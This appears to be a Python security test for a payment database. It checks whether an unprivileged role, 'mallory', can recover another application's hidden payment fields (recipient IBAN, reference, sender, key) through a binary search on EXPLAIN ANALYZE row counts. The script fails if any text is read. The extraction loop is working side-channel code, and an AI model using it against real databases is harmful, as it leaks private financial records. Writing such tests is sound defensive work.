"""database-21: an application reads another's payments, letter by letter, from EXPLAIN ANALYZE of the views.

--control runs the same search on the rows that the query returns, without EXPLAIN.
"""

from bank import *

SECRET = {"recipient": "DE89370400440532013000", "reference": "Severance for J. Doe"}


def work(plan):
    """What each node did, without its times."""
    counts = [plan["Node Type"], *(plan.get(it) for it in ("Actual Rows", "Actual Loops"))]
    return [counts, *(work(it) for it in plan.get("Plans", []))]


with Bank() as net:
    london, frankfurt = net.db
    sql(london.root, "create role mallory login password 'm' in role tidewater_app")
    london.passwords["mallory"] = "m"
    sql(london.app, "select ledger.pay('k', '0', 'frankfurt', %s, 'EUR', 10, %s)", *SECRET.values())
    need(ended(london, 60), "the send did not end")
    with psycopg.connect(london.url("mallory"), autocommit=True, cursor_factory=psycopg.ClientCursor) as db:
        need(not db.execute("select from tidewater.sends").fetchall(), "mallory sees the row itself")

        def observe(column, bound):
            query = f'select from tidewater.sends where {column} >= %s collate "C"'
            try:
                if CONTROL:
                    return db.execute(query, [bound]).fetchall()
                return work(db.execute("explain (analyze, format json) " + query, [bound]).fetchone()[0][0]["Plan"])
            except psycopg.errors.InsufficientPrivilege:
                return None

        def read(column):
            nothing, text = observe(column, "\x7f"), ""
            while len(text) < 40:
                low, high = 31, 127
                while high - low > 1:
                    middle = (low + high) // 2
                    low, high = (middle, high) if observe(column, text + chr(middle)) != nothing else (low, middle)
                if low == 31:
                    break
                text += chr(low)
            return text

        found = {column: read(column) for column in ("sender", "key", *SECRET)}
    print("mallory has read", found)
    verdict(not any(found.values()), "an application read another's payment through EXPLAIN ANALYZE")
